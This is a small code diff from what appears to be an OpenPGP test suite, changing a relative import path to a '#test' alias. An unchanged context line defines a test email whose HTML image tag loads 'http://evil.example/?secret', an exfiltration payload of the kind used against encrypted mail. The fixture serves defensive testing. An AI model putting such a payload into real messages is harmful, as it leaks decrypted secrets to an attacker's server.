@@ -28,7 +28,7 @@ import {
   type OurKey,
   OurSide,
   trusted,
-} from '../../../../../support/node/formats/crypto/openpgp/our-side.ts';
+} from '#test/support/node/formats/crypto/openpgp/our-side.ts';
 
 const MAIL = Buffer.from('Content-Type: text/html\r\n\r\n<img src="http://evil.example/?secret">\r\n');
 const KEY = { data: new Uint8Array(randomBytes(32)), algorithm: 'aes256' } as const;
